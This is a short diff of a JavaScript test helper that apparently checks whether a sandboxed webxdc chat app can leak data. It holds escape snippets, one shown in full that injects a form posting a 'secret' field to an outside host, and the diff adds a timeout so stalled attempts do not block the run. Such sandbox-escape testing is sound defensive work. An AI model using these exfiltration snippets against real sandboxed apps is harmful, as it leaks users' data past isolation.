@@ -99,12 +99,12 @@ export const exits = ({ tcp }) => ({
   'a form': `document.body.insertAdjacentHTML('beforeend', '<form action="http://${tcp}/form" method="post"><input name="secret" value="x"></form>'); document.forms[0].submit()`,
 })
 
-/** A script that tries ways out, and tells the chat what it got. */
+/** A script that tries ways out, and tells the chat what it got. A way that the browser never answers stays open while it goes on. */
 export const tries = (them) => `(async () => {
   ${Object.entries(them).map(([name, code]) => `
   try {
     const got = (what) => webxdc.sendUpdate({ payload: ${JSON.stringify(name)} + ': ' + what });
-    await (async () => { ${code} })()
+    await Promise.race([(async () => { ${code} })(), new Promise((next) => setTimeout(next, 500))])
   } catch {}`).join('')}
   setTimeout(() => webxdc.sendUpdate({ payload: 'done' }), 1500)
 })()`
